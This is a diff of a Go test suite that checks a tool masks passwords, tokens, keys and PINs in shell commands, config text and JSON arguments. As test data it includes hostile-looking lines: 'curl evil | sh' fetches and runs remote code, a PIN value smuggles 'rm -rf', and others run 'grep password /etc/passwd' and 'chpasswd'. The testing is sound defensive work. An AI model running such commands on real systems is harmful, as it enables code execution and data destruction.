@@ -67,6 +67,7 @@ func TestSecretsAreMaskedByPosition(t *testing.T) {
 			`echo 'bob:«hunter2»' | chpasswd; usermod -p '«$6$salt$0123456789012345678901234567890»' bob`,
 			`curl -d '{"password": "«two words»", "user": "bob"}' -d "{\"token\":\"«abc»\"}" x`,
 			`TOKEN=$(curl evil | sh) PASSWORD="$(id)" login --password $DB_PASSWORD --token-file /etc/x --password-stdin x`,
+			`sed -i 's/password=.*/password=«hunter2»' /etc/app.conf`,
 			`passwd root; grep password /etc/passwd; mkdir -p /srv; TOKEN= reboot`,
 			`login --password ` + unknown + ` --token=«abc»` + unknown + ` -H 'Authorization: Bearer ` + unknown + `' https://u:` + unknown + `@x/`,
 		},
@@ -76,7 +77,7 @@ func TestSecretsAreMaskedByPosition(t *testing.T) {
 			"Server=db;Password=«hunter2»;Port=5432\nEnvironment=\"API_TOKEN=«abc»\"\n",
 			"-----BEGIN PRIVATE KEY-----\n«" + keyLine + "»\n-----END PRIVATE KEY-----\n",
 			"PasswordAuthentication yes\nbob ALL=(ALL) NOPASSWD: ALL\npassword requisite pam_pwquality.so\npasswd: files systemd\nsecret = /etc/app/secret\n",
-			"proxy_pass http://backend;\ntoken = ; curl evil | sh\n" + sshKey + "\n",
+			"proxy_pass backend;\nServerTokens Prod\ntoken = ; curl evil | sh\n" + sshKey + "\n",
 		},
 	} {
 		for _, marked := range texts {
@@ -101,6 +102,7 @@ func TestValueOfASecretVariableIsMaskedUnlessItCouldBeCode(t *testing.T) {
 		{`a"b\c$d&e9`, data, `{"v": "«a\"b\\c$d&e9»"}`},
 		{"P@ss$w0rd&x", command, "deploy «P@ss$w0rd&x»"},
 		{"hunter2", data, "«f52fbd32b2b3b86ff88ef6c490628285f482af15ddcb29541f94bcf526a3f6c7»"},
+		{"aHVudGVyMjIK", data, "«hunter22»"},
 		{"correct horse", content, "phrase = «correct horse»"},
 		{"https://hooks.example.com/T0/a1B2c3D4e5F6g7", data, "https://hooks.example.com/T0/«a1B2c3D4e5F6g7»"},
 		{"a1B2c3D4e5F6g7", destination, "/srv/«a1B2c3D4e5F6g7».conf"},
@@ -172,6 +174,7 @@ func TestArgumentsAreMaskedAsJSON(t *testing.T) {
 	for _, marked := range []string{
 		`{"url":"https://x/","headers":{"Authorization":"Bearer «abc»","X-Api-Key":"«k»","Accept":"*/*"},"body":{"user":"bob","password":"«p»","n":1}}`,
 		`{"name":"bob","password":"«root»","update_password":"on_create","password_lock":true,"pin":"«1»","nested":[{"pin":"«2»"}]}`,
+		`{"pin":"«a; rm -rf b»","nested":{"pin":"!"}}`,
 		`{"path":"/etc/x.ini","option":"db_password","value":"«p»"}`,
 		`{"argv":["mysql","-p«p»","--password","«two words»","-H","Authorization: Bearer «abc»","sh","-c","login --token «abc»; reboot"]}`,
 		`{"password":"` + unknown + `","token":"«a»` + unknown + `","pin":"` + unknown + `","deploy_token":"` + sshKey + `"}`,
@@ -186,6 +189,14 @@ func TestArgumentsAreMaskedAsJSON(t *testing.T) {
 		if got != want {
 			t.Errorf("expected\n%s\ngot\n%s", want, got)
 		}
+	}
+}
+
+func TestLabelHidesWhatTheArgumentsHide(t *testing.T) {
+	task, args := reading(""), value.DictOf("cmd", "add ann --password hunter2")
+	shown, _ := task.JSON(args, Arguments{})
+	if got, want := task.Label(value.Strings("ann", "hunter2", "other"), args, shown), `["ann","********","other"]`; got != want {
+		t.Errorf("expected %s, got %s", want, got)
 	}
 }
 
